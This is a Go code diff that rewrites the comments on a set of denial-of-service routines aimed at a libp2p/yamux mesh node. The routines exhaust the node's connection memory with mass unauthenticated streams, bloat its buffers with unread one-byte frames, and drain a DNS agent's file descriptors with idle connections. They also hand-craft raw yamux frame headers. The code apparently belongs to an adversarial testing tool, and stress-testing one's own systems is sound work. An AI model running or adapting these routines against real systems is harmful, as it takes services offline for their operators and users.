@@ -17,17 +17,17 @@ import (
 	"github.com/multiformats/go-multistream"
 )
 
-// admissionTimeout is how long a node lets somebody stay whom it has not admitted.
+// admissionTimeout is how long a node keeps an unauthenticated connection.
 const admissionTimeout = 10 * time.Second
 
-// emptyStreams takes the memory that libp2p grants to all connections: it counts 256 KB for each stream, and one is
-// opened with 12 bytes.
+// emptyStreams exhausts libp2p's memory budget for connections. It reserves 256 KB per stream, and opening one takes 12
+// bytes.
 func emptyStreams(ctx context.Context, a *attacker) error {
 	a.repeat(ctx, 1, func(ctx context.Context, t Target) error {
 		round, cancel := context.WithTimeout(ctx, admissionTimeout)
 		defer cancel()
 		for i := range 24 {
-			streams := 256 >> max(0, i-14) // the last few take what is left
+			streams := 256 >> max(0, i-14) // the last connections fill the remainder
 			if c, err := dialTLS(round, t.LANAddr); err == nil {
 				var opened []byte
 				for s := range max(streams, 1) {
@@ -42,7 +42,7 @@ func emptyStreams(ctx context.Context, a *attacker) error {
 	return nil
 }
 
-// tinyFrames sends what nobody reads, a byte at a time: each is kept with some 30 bytes beside it.
+// tinyFrames sends one-byte frames that the target never reads. Each is buffered with about 30 bytes of overhead.
 func tinyFrames(ctx context.Context, a *attacker) error {
 	const streams, bytes = 255, 5000
 	a.repeat(ctx, 4, func(ctx context.Context, t Target) error {
@@ -67,7 +67,7 @@ func tinyFrames(ctx context.Context, a *attacker) error {
 	return nil
 }
 
-// idleDNSConns takes the files of an agent that answers for names.
+// idleDNSConns exhausts the agent's file descriptors with idle DNS connections.
 func idleDNSConns(ctx context.Context, a *attacker) error {
 	a.repeat(ctx, 1000, func(ctx context.Context, t Target) error {
 		c, err := (&net.Dialer{Timeout: time.Second}).DialContext(ctx, "tcp", netip.AddrPortFrom(t.MeshAddr, 53).String())
@@ -76,13 +76,13 @@ func idleDNSConns(ctx context.Context, a *attacker) error {
 		}
 		defer c.Close()
 		defer context.AfterFunc(ctx, func() { _ = c.Close() })()
-		_, _ = io.Copy(io.Discard, c) // until it is thrown out
+		_, _ = io.Copy(io.Discard, c) // until the target closes it
 		return nil
 	})
 	return nil
 }
 
-// dialTLS is a connection on which anybody can speak yamux. It ends with the context.
+// dialTLS returns an unauthenticated connection that is ready for yamux. It is closed when ctx is done.
 func dialTLS(ctx context.Context, addr netip.Addr) (net.Conn, error) {
 	raw, err := (&net.Dialer{Timeout: 3 * time.Second}).DialContext(ctx, "tcp", netip.AddrPortFrom(addr, meshPort).String())
 	if err != nil {
@@ -105,17 +105,17 @@ func dialTLS(ctx context.Context, addr netip.Addr) (net.Conn, error) {
 	if err != nil {
 		return nil, err
 	}
-	go func() { _, _ = io.Copy(io.Discard, c) }() // ends with the connection
+	go func() { _, _ = io.Copy(io.Discard, c) }() // returns when the connection closes
 	return c, nil
 }
 
-// What yamux says (github.com/hashicorp/yamux/blob/master/spec.md).
+// Frame types of yamux (github.com/hashicorp/yamux/blob/master/spec.md).
 const (
 	frameData      = 0
-	frameNewStream = 1 // a change of the window by nothing, with the flag that opens a stream
+	frameNewStream = 1 // a window update of zero, sent with the SYN flag
 )
 
-// frameHeader is the header of one, of the nth stream of who has dialled.
+// frameHeader returns a yamux header for the dialer's nth stream.
 func frameHeader(kind byte, stream, length int) []byte {
 	b := []byte{0, kind}
 	b = binary.BigEndian.AppendUint16(b, uint16(kind)) // SYN is 1, too
